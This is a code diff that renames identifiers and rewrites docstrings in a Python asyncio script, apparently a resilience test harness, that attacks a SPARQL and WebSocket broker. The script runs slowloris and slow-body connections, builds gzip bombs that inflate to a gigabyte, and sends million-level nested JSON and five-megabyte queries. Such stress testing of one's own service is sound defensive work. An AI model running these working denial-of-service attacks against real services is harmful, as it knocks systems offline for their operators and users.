@@ -18,7 +18,7 @@ if TYPE_CHECKING:
     from collections.abc import Awaitable, Callable
 
 DRIP_S = 0.5
-# Six of a kind make a gigabit a second of it; bombs come as fast as they go off.
+# Six attackers of one kind send about a gigabit a second. Bombs are sent as fast as they are refused.
 PAUSES_S = {"bombs": 0.01, "deep": 0.05, "long": 0.25}
 GIGABYTE = 1 << 30
 GZIP_HEADER = b"\x1f\x8b\x08" + bytes(7)
@@ -37,14 +37,14 @@ def bomb(size: int = GIGABYTE) -> bytes:
     return GZIP_HEADER + block * count + stream.flush() + struct.pack("<II", checksum, size)
 
 
-def frame(text: str) -> bytes:
-    """A masked text frame; its mask is zero."""
+def build_text_frame(text: str) -> bytes:
+    """Build a text frame with a mask of zero."""
     payload = text.encode()
     return struct.pack("!BBQ", 0x81, 0x80 | 127, len(payload)) + bytes(4) + payload
 
 
-def post(path: str, body: bytes, *headers: str) -> bytes:
-    """A request that leaves its connection open."""
+def build_post(path: str, body: bytes, *headers: str) -> bytes:
+    """Build a keep-alive POST request."""
     lines = [f"POST {path} HTTP/1.1", "Host: x", *headers, f"Content-Length: {len(body)}", "", ""]
     return "\r\n".join(lines).encode() + body
 
@@ -53,25 +53,25 @@ UPGRADE = (
     b"GET /subscribe HTTP/1.1\r\nHost: x\r\nUpgrade: websocket\r\nConnection: Upgrade\r\n"
     b"Sec-WebSocket-Key: dGhlIHNhbXBsZSBub25jZQ==\r\nSec-WebSocket-Version: 13\r\n\r\n"
 )
-DEEP = "[" * 1_000_000
-LONG = "ASK { ?s ?p ?o } # " + "x" * 5_000_000
-QUERY = "Content-Type: application/sparql-query"
-BOMB = ("Content-Encoding: gzip", "Content-Type: application/sparql-update")
+DEEP_JSON = "[" * 1_000_000
+LONG_QUERY = "ASK { ?s ?p ?o } # " + "x" * 5_000_000
+QUERY_HEADER = "Content-Type: application/sparql-query"
+BOMB_HEADERS = ("Content-Encoding: gzip", "Content-Type: application/sparql-update")
 
 
 class Attack:
-    """What all attackers of one process do, and what they were answered."""
+    """Attack methods, and the response counts that all attackers of one process share."""
 
     def __init__(self, kind: str, http: str, ws: str) -> None:
         self.http, self.ws = http, ws
         self.pause_s = PAUSES_S.get(kind, 0)
-        self.bomb = post("/update", bomb(), *BOMB) if kind == "bombs" else b""
+        self.bomb = build_post("/update", bomb(), *BOMB_HEADERS) if kind == "bombs" else b""
         self.ended = asyncio.Event()
-        self.answers: Counter[str] = Counter()
+        self.responses: Counter[str] = Counter()
         self.ready = 0
 
     async def slowloris(self, _: int) -> None:
-        """Headers that come one byte at a time and never end."""
+        """Send an endless header, one byte at a time."""
         reader, writer = await self._connect(self.http)
         writer.write(b"GET /query?query=ASK%7B%7D HTTP/1.1\r\nX-A: ")
         self.ready += 1
@@ -81,10 +81,10 @@ class Attack:
         await self._hang_up(reader, writer)
 
     async def drip(self, _: int) -> None:
-        """The same with a body."""
+        """Send an endless body, one byte at a time."""
         reader, writer = await self._connect(self.http)
         writer.write(
-            f"POST /query HTTP/1.1\r\nHost: x\r\n{QUERY}\r\nContent-Length: 1000000\r\n\r\n".encode()
+            f"POST /query HTTP/1.1\r\nHost: x\r\n{QUERY_HEADER}\r\nContent-Length: 1000000\r\n\r\n".encode()
         )
         self.ready += 1
         while not self.ended.is_set():
@@ -93,7 +93,7 @@ class Attack:
         await self._hang_up(reader, writer)
 
     async def idle(self, number: int) -> None:
-        """A connection that says nothing: by turns nothing at all, or nothing after the opening handshake."""
+        """Stay silent, either from the start or after the WebSocket handshake."""
         reader, writer = await self._connect(self.ws if number % 2 else self.http)
         if number % 2:
             writer.write(UPGRADE)
@@ -103,69 +103,75 @@ class Attack:
         await self._hang_up(reader, writer)
 
     async def bombs(self, _: int) -> None:
-        """A megabyte that inflates to a gigabyte."""
-        await self._repeat(self.bomb)
+        """Send one-megabyte bodies that inflate to a gigabyte."""
+        await self._repeat_request(self.bomb)
 
     async def deep(self, number: int) -> None:
-        """JSON with a million brackets: documents for a graph, registrations, messages."""
+        """Send JSON nested a million levels deep as a graph, a registration or a WebSocket message."""
         if number % 3 == 0:
-            await self._repeat(
-                post("/rdf-graph-store?default", DEEP.encode(), "Content-Type: application/ld+json")
+            await self._repeat_request(
+                build_post(
+                    "/rdf-graph-store?default", DEEP_JSON.encode(), "Content-Type: application/ld+json"
+                )
             )
         elif number % 3 == 1:
-            await self._repeat(post("/oauth/register", DEEP.encode(), "Content-Type: application/json"))
+            await self._repeat_request(
+                build_post("/oauth/register", DEEP_JSON.encode(), "Content-Type: application/json")
+            )
         else:
-            await self._messages(frame(DEEP))
+            await self._repeat_message(build_text_frame(DEEP_JSON))
 
     async def long(self, number: int) -> None:
-        """Queries of five megabytes: posted, in a form, as a message."""
+        """Send five-megabyte queries as a body, a form or a WebSocket message."""
         if number % 3 == 0:
-            await self._repeat(post("/query", LONG.encode(), QUERY))
+            await self._repeat_request(build_post("/query", LONG_QUERY.encode(), QUERY_HEADER))
         elif number % 3 == 1:
             body = b"query=" + b"%C3%A9x" * 700_000
-            await self._repeat(post("/query", body, "Content-Type: application/x-www-form-urlencoded"))
+            await self._repeat_request(
+                build_post("/query", body, "Content-Type: application/x-www-form-urlencoded")
+            )
         else:
-            await self._messages(frame(json.dumps({"subscribe": {"sparql": LONG}})))
+            await self._repeat_message(build_text_frame(json.dumps({"subscribe": {"sparql": LONG_QUERY}})))
 
-    async def _repeat(self, request: bytes) -> None:
-        """Again and again, on a new connection where the last was cut."""
+    async def _repeat_request(self, request: bytes) -> None:
+        """Send a request repeatedly, each time on a new connection."""
         self.ready += 1
         while not self.ended.is_set():
             reader, writer = await self._connect(self.http)
             try:
                 writer.write(request)
-                self.answers[(await reader.readline()).split(b" ")[1].decode()] += 1
+                self.responses[(await reader.readline()).split(b" ")[1].decode()] += 1
             except (ConnectionError, IndexError):
-                self.answers["cut"] += 1
+                self.responses["cut"] += 1
             await self._hang_up(reader, writer)
             await asyncio.sleep(self.pause_s)
 
-    async def _messages(self, message: bytes) -> None:
-        """The same on one WebSocket, or on another where the last was closed."""
-        reader, writer = await self._upgraded()
+    async def _repeat_message(self, message: bytes) -> None:
+        """Send a WebSocket message repeatedly, and reconnect when the broker closes the connection."""
+        reader, writer = await self._open_websocket()
         self.ready += 1
         while not self.ended.is_set():
             try:
                 writer.write(message)
-                answer, is_open = await self._frame(reader)
+                outcome, is_open = await self._read_frame(reader)
             except (ConnectionError, asyncio.IncompleteReadError):
-                answer, is_open = "cut", False
-            self.answers[answer] += 1
+                outcome, is_open = "cut", False
+            self.responses[outcome] += 1
             await asyncio.sleep(self.pause_s)
             if not is_open:
                 writer.transport.abort()
-                reader, writer = await self._upgraded()
+                reader, writer = await self._open_websocket()
         await self._hang_up(reader, writer)
 
-    async def _upgraded(self) -> tuple[asyncio.StreamReader, asyncio.StreamWriter]:
+    async def _open_websocket(self) -> tuple[asyncio.StreamReader, asyncio.StreamWriter]:
         reader, writer = await self._connect(self.ws)
         writer.write(UPGRADE)
         await reader.readuntil(b"\r\n\r\n")
         return reader, writer
 
     @staticmethod
-    async def _frame(reader: asyncio.StreamReader) -> tuple[str, bool]:
-        """What came, and whether more can."""
+    async def _read_frame(reader: asyncio.StreamReader) -> tuple[str, bool]:
+        """Read a frame. Return its error or close code, and whether the connection is still open."""
         first, size = await reader.readexactly(2)
         if size > 125:
             size = int.from_bytes(await reader.readexactly(2))
@@ -181,33 +187,33 @@ class Attack:
     async def _hang_up(self, reader: asyncio.StreamReader, writer: asyncio.StreamWriter) -> None:
         writer.transport.abort()
         if reader.at_eof():
-            self.answers["closed"] += 1
+            self.responses["closed"] += 1
 
 
-async def run(attack: Attack, one: Callable[[int], Awaitable[None]], count: int) -> None:
-    """All at once, but for their connecting."""
-    gate = asyncio.Semaphore(100)
+async def run(attack: Attack, attacker: Callable[[int], Awaitable[None]], count: int) -> None:
+    """Run `count` attackers concurrently, with staggered connections."""
+    semaphore = asyncio.Semaphore(100)
 
-    async def begin(number: int) -> None:
-        async with gate:
+    async def start_attacker(number: int) -> None:
+        async with semaphore:
             await asyncio.sleep(0.01)
         try:
-            await one(number)
+            await attacker(number)
         except (ConnectionError, asyncio.IncompleteReadError):
-            attack.answers["cut"] += 1
+            attack.responses["cut"] += 1
 
-    tasks = [asyncio.create_task(begin(number)) for number in range(count)]
-    while attack.ready < count or (attack.pause_s and attack.answers.total() < count):  # noqa: ASYNC110 - a counter, not an event
+    tasks = [asyncio.create_task(start_attacker(number)) for number in range(count)]
+    while attack.ready < count or (attack.pause_s and attack.responses.total() < count):  # noqa: ASYNC110 - a counter, not an event
         await asyncio.sleep(0.05)
     print("ready", flush=True)
     await asyncio.to_thread(sys.stdin.read)
     attack.ended.set()
     await asyncio.gather(*tasks)
-    print(json.dumps(attack.answers), flush=True)
+    print(json.dumps(attack.responses), flush=True)
 
 
 def main() -> None:
-    """See the module."""
+    """Run the attack that the command line names."""
     kind, http, ws, count = sys.argv[1:]
     attack = Attack(kind, http, ws)
     asyncio.run(run(attack, getattr(attack, kind), int(count)))
